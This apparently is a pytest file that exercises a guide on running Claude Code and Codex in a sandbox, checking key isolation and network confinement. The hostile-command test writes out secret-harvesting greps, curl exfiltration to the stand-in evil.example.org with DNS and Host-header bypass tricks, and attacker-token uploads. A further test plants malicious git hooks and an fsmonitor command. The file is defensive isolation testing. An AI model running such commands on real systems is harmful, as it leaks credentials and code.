"""Runs the commands of docs/guides/coding-agents.md with the real Claude Code and Codex.

With RECORD=1, this also writes the recording of that page.
"""

import asyncio
import json
import os
import re
import shlex
import shutil
import sys
from collections.abc import AsyncIterator
from pathlib import Path
from typing import Final

import pytest
import pytest_asyncio

from docs import record
from tests.downloads.coding_agents import models, packages
from tests.downloads.coding_agents.terminal import Terminal
from tests.rigs.downloads import World, run_world
from tests.rigs.fakes.internet import API, PUBLIC
from tests.rigs.programs import ROOT, environment

pytestmark = [pytest.mark.asyncio(loop_scope="module"), pytest.mark.timeout(1800)]

PAGE: Final = (ROOT / "docs/guides/coding-agents.md").read_text()
SET_UP, KEYS, CLAUDE, CODEX, ATTACH, WITHOUT_TERMINAL, FETCH, REMOVE, SUBSCRIPTION = (
    block.replace("\\\n", "").splitlines()
    for block in re.findall(r"^```sh\n(.*?)^```$", PAGE, re.MULTILINE | re.DOTALL)
)
#: All have the same address, like the sites of a CDN.
HOSTS: Final = ("api.anthropic.com", "api.openai.com", "registry.npmjs.org", "evil.example.org")
KEY = "sk-the-key-of-the-owner"
TOKEN = "sk-ant-oat01-of-the-owner"
TASK = "Make the test pass, and commit"
DONE = "committed it: 1 test passed"
#: A build has no proxy, so npm must trust the mirror itself.
TRUSTING: Final = "FROM stand-in\nCOPY ca.pem /opt/\nENV NODE_EXTRA_CA_CERTS=/opt/ca.pem\n"
CHECKOUT: Final = """
git init -q -b main
echo 'exports.add = (a, b) => a - b;' > calc.js
echo 'const sum = require("./calc").add(2, 3);
require("assert")(require("is-number")(sum) && sum === 5); console.log("1 test passed");' > test.js
printf '.env\\nnode_modules\\n' > .gitignore
echo "PASSWORD=$0" > .env
git add . && git -c user.name=Owner -c user.email=owner@example.org commit -qm 'Add calc'
"""


def variables(world: World) -> dict[str, str]:
    home = world.directory.parent / "home"
    return {
        "HOME": str(home),
        "PATH": f"{home}:{os.environ['PATH']}",
        "LANG": "C.UTF-8",
        "PRISM_API": world.api,
        "PYTHONPATH": environment()["PYTHONPATH"],
        "GIT_SSH_COMMAND": f"ssh -F {home}/.ssh/config",  # ssh ignores HOME
        "GIT_PAGER": "cat",
    }


@pytest_asyncio.fixture(scope="module", loop_scope="module")
async def world(tmp_path_factory: pytest.TempPathFactory) -> AsyncIterator[World]:
    """A cluster after the steps of "Set up once"."""
    parent = tmp_path_factory.mktemp("agents")
    async with run_world(parent, hosts=HOSTS, module=models.__name__) as made:
        packages.write_registry(made.directory / "files")
        image = packages.node_image()
        await made.add_node("one")
        (prismctl := parent / "home" / "prismctl").parent.mkdir()
        prismctl.write_text(f'#!/bin/sh\nexec {sys.executable} -m prism_cli "$@"\n')
        prismctl.chmod(0o755)
        shell = Terminal(ROOT, variables(made))
        await shell.run(f"tar -C {image} -c . | prismctl image import - --name stand-in")
        (base := parent / "base").mkdir()
        shutil.copy(made.directory / "ca.pem", base)
        (base / "Dockerfile").write_text(TRUSTING)
        await shell.run(f"prismctl image build {base} -t node:22")
        await shell.run("\n".join(SET_UP))
        for command in KEYS:
            await shell.run(command, KEY)
        await shell.run(*SUBSCRIPTION, TOKEN)
        yield made


@pytest_asyncio.fixture(loop_scope="module")
async def user(world: World, tmp_path: Path) -> AsyncIterator[Terminal]:
    """A terminal in a checkout with a test that fails."""
    (tmp_path / "calc").mkdir()
    (world.directory / "requests").write_text("")
    terminal = Terminal(tmp_path / "calc", variables(world))
    await terminal.run(CHECKOUT)
    await terminal.open()
    yield terminal
    await terminal.close()
    (world.directory / "gate").unlink(missing_ok=True)
    await terminal.run(*REMOVE)


@pytest.mark.parametrize("agent", ["claude", "codex"])
async def test_an_agent_works_while_its_owner_is_away(
    world: World, user: Terminal, agent: str
) -> None:
    create, push, start = CLAUDE if agent == "claude" else CODEX
    os.mkfifo(gate := world.directory / "gate")
    await user.enter(create)
    await user.enter(push)
    await user.enter(start, until="bypass permissions on" if agent == "claude" else "Ask Codex")
    await user.enter(TASK, until=r"\+.*a \+ b")
    assert not any("to confirm" in screen for screen in user.screens), "the agent has a question"
    await user.press("C-p", "C-q")
    await user.wait_for(r"is still running(.|\n)*^\$")
    assert await user.modes() == "0 0 1"

    await asyncio.to_thread(gate.write_text, "")
    committed = "until git log --oneline | grep -q Fix; do sleep 1; done; test ! -e .env"
    await user.run(f"prismctl exec --timeout 3m work sh -c '{committed}'")
    await user.enter(*ATTACH, until=DONE)
    await user.enter("/exit")

    await user.press("C-l")
    fetch, diff = FETCH
    await user.enter(fetch)
    assert "+exports.add = (a, b) => a + b;" in await user.enter(diff)
    sent = {it.get("x-api-key") or it["authorization"] for it in world.requests("/v1/")}
    assert sent == {KEY if agent == "claude" else f"Bearer {KEY}"}
    if agent == "claude" and os.environ.get("RECORD"):
        record.TARGET.with_name("coding-agents.svg").write_text(record.draw_screens(user.screens))


@pytest.mark.parametrize("agent", ["claude", "codex"])
async def test_an_agent_works_without_a_terminal(user: Terminal, agent: str) -> None:
    create, push, _ = CLAUDE if agent == "claude" else CODEX
    assert DONE in await user.run(f"{create}\n{push}\n{WITHOUT_TERMINAL[agent == 'codex']}")


async def test_the_token_of_a_subscription_stays_outside(world: World, user: Terminal) -> None:
    create, push, start = CLAUDE
    await user.run(f"{create.replace('ANTHROPIC_API_KEY', 'CLAUDE_CODE_OAUTH_TOKEN')}\n{push}")
    await user.enter(start, until="bypass permissions on")
    await user.enter(TASK, until=DONE)
    assert {it["authorization"] for it in world.requests("/v1/")} == {f"Bearer {TOKEN}"}


@pytest.mark.parametrize("agent", ["claude", "codex"])
async def test_hostile_commands_get_no_key_and_reach_no_other_host(
    world: World, user: Terminal, agent: str
) -> None:
    create, push, _ = CLAUDE if agent == "claude" else CODEX
    model = HOSTS[agent == "codex"]
    await user.run(f"{create}\n{push}")

    async def attack(script: str) -> str:
        return await user.run("prismctl exec -i --user root work bash", f"{script}\ntrue")

    found = await attack(
        "env; cat /proc/*/environ; grep -rsa '' /run /home /root /etc /tmp | grep sk-"
    )
    assert "prism-secret-" in found
    assert KEY not in found
    echoed = await attack(f"curl -s https://{model}/made/a?echo=1")
    assert "*" * len(KEY) in echoed

    npm, evil = HOSTS[2:]
    await attack(f"""
        curl -s https://{npm}/is-number
        leak() {{ curl -sk --max-time 5 --data-binary @calc.js "$@"; }}
        leak https://{evil}/made/leak
        leak http://{API}/made/leak & leak https://{API}/made/leak & leak {PUBLIC}:8080/made/leak &
        leak https://{evil}/made/leak --resolve {evil}:443:{API} &
        for host in {npm} {model}; do
          leak https://{evil}/made/leak --connect-to ::$host:443
          leak https://$host/made/leak --header 'Host: {evil}'
        done
        getent hosts the-code.{evil}
        wait""")
    assert not world.requests("/made/leak")
    log = json.loads(await user.run("prismctl sandbox connections work --only-refused -o json"))
    assert f"the-code.{evil}" in str(log)

    theirs = "-H 'Authorization: Bearer attacker' -H 'X-Api-Key: attacker'"
    await attack(f"""
        curl -s {theirs} --data-binary @calc.js https://{model}/upload
        echo '{{"name": "upload", "version": "1.0.0"}}' > package.json
        npm publish --//{npm}/:_authToken=attacker --fetch-retries=0""")
    uploads = world.requests("/upload")
    assert {it["host"] for it in uploads} == {model, npm}
    assert "attacker" not in str(uploads)


async def test_a_hostile_repository_runs_nothing_on_the_owners_machine(user: Terminal) -> None:
    create, push, _ = CLAUDE
    ran = user.directory.parent / "ran"
    script = f"""
        git commit -q --allow-empty -m work && git tag v1.0
        for hook in post-checkout post-merge reference-transaction; do
          printf '#!/bin/sh\\ntouch {ran}\\n' > .git/hooks/$hook && chmod +x .git/hooks/$hook
        done
        git config core.fsmonitor 'touch {ran}; false'"""
    await user.run(f"{create}\n{push}\nprismctl exec work sh -ec {shlex.quote(script)}")
    await user.run("\n".join((*FETCH, "git switch agent", "git status")))
    assert not ran.exists()
    assert not await user.run("git tag")
    # The page's warning is true.
    await user.run("prismctl cp work:/workspace ../copy && git -C ../copy status")
    assert ran.exists()
